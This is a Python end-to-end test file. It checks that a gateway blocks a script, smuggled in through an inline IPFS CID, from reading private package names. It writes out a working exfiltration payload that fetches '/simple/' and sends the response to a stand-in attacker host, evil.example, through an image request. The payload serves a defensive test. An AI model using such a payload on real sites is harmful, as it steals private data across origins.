"""Attacks of `test_web_pages.py` from start to end: a real browser opens a page of another site."""

from __future__ import annotations

import base64
import subprocess
import threading
from collections.abc import Iterator
from http.server import BaseHTTPRequestHandler, ThreadingHTTPServer
from pathlib import Path
from queue import Queue
from urllib.parse import unquote

import pytest
from tests.attacks.web_pages import BROWSER, node_with_private_package
from tests.lib import programs
from tests.lib.nodes import AnyNode

pytestmark = [pytest.mark.full, pytest.mark.promise(name="web-sites")]

running = pytest.fixture(scope="module")(node_with_private_package)


class EvilSite(ThreadingHTTPServer):
    """Serves `pages` by path, and takes what scripts carry off to `/report?…`."""

    daemon_threads = True

    def __init__(self) -> None:
        super().__init__(("127.0.0.1", 0), _Handler)
        self.pages: dict[str, str] = {}
        self.reports: Queue[str] = Queue()
        self.url = f"http://evil.example:{self.server_port}"


class _Handler(BaseHTTPRequestHandler):
    server: EvilSite

    def do_GET(self) -> None:
        path, _, report = self.path.partition("?")
        if path == "/report":
            self.server.reports.put(unquote(report))
        body = self.server.pages.get(path, "").encode()
        self.send_response(200)
        kind = "text/javascript" if path.endswith(".js") else "text/html"
        self.send_header("Content-Type", kind)
        self.send_header("Content-Length", str(len(body)))
        self.end_headers()
        self.wfile.write(body)

    def log_message(self, *args: object) -> None:
        pass


@pytest.fixture
def evil() -> Iterator[EvilSite]:
    site = EvilSite()
    threading.Thread(target=site.serve_forever, daemon=True).start()
    yield site
    site.shutdown()
    site.server_close()


def visit(url: str, profile: Path, site: EvilSite) -> str:
    """Open a page; return what its scripts report to the site."""
    program = [str(programs.require("chromium")), *BROWSER, f"--user-data-dir={profile}"]
    browser = subprocess.Popen(
        [*program, "--remote-debugging-port=0", url],
        stdout=subprocess.DEVNULL,
        stderr=subprocess.DEVNULL,
    )
    try:
        return site.reports.get(timeout=60)
    finally:
        browser.terminate()
        browser.wait(20)


STEAL = """<script>
fetch("{url}").then(answer => answer.text()).catch(error => "blocked: " + error)
  .then(text => {{ new Image().src = "{site}/report?" + encodeURIComponent(text.slice(0, 999)) }})
</script>"""


def test_script_from_the_gateway_cannot_read_private_names(
    running: AnyNode, evil: EvilSite, tmp_path: Path
) -> None:
    # A CID holds 127 bytes at the most: enough to load the rest from elsewhere.
    script = f"<!doctype html><script src={evil.url}/steal.js></script>".encode()
    evil.pages["/steal.js"] = STEAL.format(url="/simple/", site=evil.url)[8:-9]
    header = bytes([1, 0x55, 0, len(script)])
    inline = base64.b32encode(header + script).decode().lower().rstrip("=")
    stolen = visit(f"{running.url}/ipfs/b{inline}?filename=a.html", tmp_path, evil)
    assert stolen.startswith("blocked")
